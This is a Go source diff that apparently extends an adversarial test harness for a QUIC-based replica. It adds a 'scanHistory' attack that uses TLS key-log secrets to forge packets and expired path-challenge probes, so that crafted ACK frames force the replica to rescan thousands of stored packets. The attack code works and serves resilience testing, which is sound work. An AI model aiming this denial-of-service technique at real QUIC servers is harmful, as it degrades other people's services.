@@ -24,7 +24,7 @@ import (
 
 // These attacks write their own QUIC packets. In their summary, "applied" counts packets.
 
-const pingFrame, retireIDFrame = 0x01, 0x19 // RFC 9000, section 19
+const pingFrame, ackFrame, retireIDFrame, pathChallengeFrame = 0x01, 0x02, 0x19, 0x1a // RFC 9000, section 19
 
 // tappedConn is the socket of a connection. It can delay or drop what quic-go sends, and send packets in its place.
 type tappedConn struct {
@@ -35,11 +35,11 @@ type tappedConn struct {
 	muted  atomic.Bool
 	connID atomic.Pointer[[4]byte]
 
-	quic   *quic.Conn
-	stream *quic.Stream
-	secret []byte
-	number uint32
-	phase  byte
+	quic                 *quic.Conn
+	stream               *quic.Stream
+	secret, serverSecret []byte
+	number               uint32
+	phase                byte
 
 	aead cipher.AEAD
 	mask cipher.Block
@@ -66,8 +66,11 @@ func (c *tappedConn) WriteTo(p []byte, to net.Addr) (int, error) {
 
 // Write receives the key log of TLS.
 func (c *tappedConn) Write(line []byte) (int, error) {
-	if f := strings.Fields(string(line)); f[0] == "CLIENT_TRAFFIC_SECRET_0" {
+	switch f := strings.Fields(string(line)); f[0] {
+	case "CLIENT_TRAFFIC_SECRET_0":
 		c.secret = orExit(hex.DecodeString(f[2]))
+	case "SERVER_TRAFFIC_SECRET_0":
+		c.serverSecret = orExit(hex.DecodeString(f[2]))
 	}
 	return len(line), nil
 }
@@ -197,4 +200,57 @@ func (a *attacker) stopAcknowledging(addr string) {
 			c.sendFrames(pingFrame)
 		}
 	}()
+}
+
+// scanHistory makes the replica keep thousands of sent packets, and then sends ACK frames that each scan all of them.
+// It only acknowledges expired path probes, which starts no loss detection. It needs -isolation=20s and -nice=0.
+func (a *attacker) scanHistory(addr string) {
+	c := a.dialTapped(addr, 0)
+	if c == nil {
+		return
+	}
+	defer c.Close()
+	time.Sleep(100 * time.Millisecond)
+	c.muted.Store(true)
+	c.quic.CloseWithError(0, "")
+	path := &tappedConn{
+		PacketConn: orExit(net.ListenUDP("udp", &net.UDPAddr{IP: attackerIP})), remote: c.remote,
+		secret: c.serverSecret, aead: c.aead, mask: c.mask, iv: c.iv,
+	}
+	defer path.Close()
+	path.connID.Store(c.connID.Load())
+	var expired atomic.Uint64
+	go path.readProbes(&expired)
+	ack := func() []byte { return append(quicvarint.Append([]byte{ackFrame}, expired.Load()), 0, 0, 0) }
+	for i := range 14_000 {
+		switch c.number++; { // a gap is acknowledged at once
+		case i >= 6000:
+			c.sendFrames(bytes.Repeat(ack(), 4)...)
+		case i%300 == 0:
+			path.number = c.number - 1
+			path.sendFrames(append([]byte{pathChallengeFrame}, make([]byte, 1200)...)...)
+		case i%300 == 1 && expired.Load() > 0:
+			c.sendFrames(ack()...)
+		default:
+			c.sendFrames(pingFrame)
+		}
+		a.applied.Add(1)
+		time.Sleep(500 * time.Microsecond)
+	}
+}
+
+// readProbes stores the number of each path probe when the replica has given it up.
+func (c *tappedConn) readProbes(expired *atomic.Uint64) {
+	block, p, mask := orExit(aes.NewCipher(c.expand("quic hp", 16))), make([]byte, 1500), make([]byte, 16)
+	for {
+		if n, _, err := c.ReadFrom(p); err != nil || n < 1000 {
+			return
+		}
+		block.Encrypt(mask, p[9:25])
+		number := uint64(0)
+		for i := range (p[0]^mask[0])&3 + 1 {
+			number = number<<8 | uint64(p[5+i]^mask[1+i])
+		}
+		time.AfterFunc(1300*time.Millisecond, func() { expired.Store(number) })
+	}
 }
